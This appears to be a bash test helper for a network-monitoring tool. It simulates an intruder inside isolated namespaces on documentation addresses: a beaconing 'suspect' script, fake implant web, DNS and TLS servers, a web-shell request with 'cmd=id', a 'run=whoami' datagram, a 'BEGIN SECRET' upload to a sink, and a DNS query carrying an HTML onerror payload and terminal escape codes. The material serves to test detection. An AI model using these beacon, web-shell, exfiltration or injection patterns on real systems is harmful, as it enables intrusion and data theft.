# shellcheck shell=bash
# What browser.sh and browser-local.sh share: the modules of Node.js, and the suspects in the office.

TESTS=$DEV_DIR/tests/browser

# Outside the clone, once for each version of the lock file.
install_modules() {
  MODULES=$TOOL_CACHE/browser-$(sha256sum <"$TESTS/package-lock.json" | cut -c1-16)
  [ ! -e "$MODULES/complete" ] || return 0
  mkdir -p "$MODULES"
  cp "$TESTS"/package{,-lock}.json "$MODULES"
  npm --prefix "$MODULES" ci --ignore-scripts --no-audit --no-fund
  touch "$MODULES/complete"
}

run_tests() {
  WORK=$S DESK_NETNS=/run/netns/$(office_ns desk) NODE_PATH=$MODULES/node_modules \
    node --test --test-timeout=600000 --test-reporter=spec "$TESTS/$1"
}

# The alerts of office.rules that start no capture, at uneven intervals. The two external addresses are the file server's.
start_suspect() {
  local address
  for address in 203.0.113.66 203.0.113.140; do in_office files ip addr add "$address/32" dev eth0; done
  in_office desk ip route add 203.0.113.0/24 dev eth0
  cat >"$S/suspect.sh" <<SCRIPT
knock() { socat -u /dev/null "TCP:\$1,connect-timeout=1"; }
for ((round = 0; ; round++)); do
  ((round % 5)) || socat -u - UDP-SENDTO:203.0.113.66:4444 <<<beacon
  ((round % 23)) || knock 203.0.113.140:445
  ((round % 40 > 9)) || knock $FILES:\$((22 + round % 2))
  ((RANDOM % 4)) || busybox nslookup -type=a home.dyndns.example $WEB
  sleep 2
done
SCRIPT
  office_program suspect desk bash "$S/suspect.sh"
}

# The servers of an intruder.
start_implant() {
  mkdir "$S/implant"
  office_program implant-web files busybox httpd -f -p 203.0.113.66:80 -h "$S/implant"
  office_program implant-dns files dnsmasq --keep-in-foreground --conf-file=/dev/null --pid-file= --user=root --no-resolv \
    --no-hosts --listen-address="$FILES" --bind-interfaces --address=/cdn-update.example/203.0.113.66
}

stop_suspects() { local name; for name in suspect implant-{web,dns,tls,ipv6,dhcp,sink}; do stop_process "office-$name"; done; }

# What indicators.test.js looks for: a lease, TLS of two clients, a datagram, IPv6, and an upload of which the mirror loses a part.
play_indicators() {
  local curl=(in_office desk curl -sSk --noproxy '*' -m5 -o/dev/null) name
  office_program implant-dhcp web dnsmasq --keep-in-foreground --conf-file=/dev/null --pid-file= --user=root --port=0 \
    --dhcp-range="$DESK,$DESK" --leasefile-ro --no-ping
  in_office desk busybox udhcpc -i eth0 -fqn -T 1 -t 10 -s /bin/true -x hostname:desk-11 2>/dev/null

  openssl req -x509 -newkey ec -pkeyopt ec_paramgen_curve:P-256 -nodes -subj /CN=example -keyout "$S/tls.pem" -out "$S/tls.pem" 2>/dev/null
  office_program implant-tls files openssl s_server -accept 203.0.113.66:443 -cert "$S/tls.pem" -www
  wait_for 10 "the TLS server" office-implant-tls listening files 443
  "${curl[@]}" --resolve login.secure-update.example:443:203.0.113.66 https://login.secure-update.example/
  "${curl[@]}" --tls-max 1.2 --resolve old-client.example:443:203.0.113.66 https://old-client.example/

  in_office desk socat -u - "UDP-SENDTO:$FILES:4445" <<<'id=7 run=whoami'

  in_office desk ip address add 2001:db8::11/64 dev eth0 nodad
  in_office files ip address add 2001:db8::66/64 dev eth0 nodad
  echo 'uid=33(www-data)' >"$S/implant/shell.php"
  office_program implant-ipv6 files busybox httpd -f -p '[2001:db8::66]:8080' -h "$S/implant"
  wait_for 10 "the web server with IPv6" office-implant-ipv6 listening files 8080
  "${curl[@]}" 'http://[2001:db8::66]:8080/shell.php?cmd=id'

  # The cable loses the segment with 777 bytes, which has 52 bytes of headers.
  in_office switch tc qdisc replace dev "$CABLE" clsact
  in_office switch tc filter add dev "$CABLE" egress protocol ip u32 match ip dport 4446 0xffff match u16 829 0xffff at 2 \
    action mirred egress redirect dev lo
  office_program implant-sink files socat -u "TCP-LISTEN:4446,bind=$FILES" /dev/null
  wait_for 10 "the receiver of the upload" office-implant-sink listening files 4446
  for name in 'BEGIN SECRET' "$(printf %0776d 0)" 'END SECRET'; do sleep 0.5; echo "$name"; done |
    in_office desk socat -u - "TCP:$FILES:4446,nodelay"
}

# A lookup with HTML, a character that reverses text, and an escape sequence.
ask_hostile_name() {
  printf '\0\1\1\0\0\1\0\0\0\0\0\0\43%s\342\200\256\33[2j\7hostile\7example\0\0\1\0\1' '<img src=x onerror=alert(2)>' >"$S/query"
  in_office desk socat -u "FILE:$S/query" "UDP-SENDTO:$WEB:53"
}
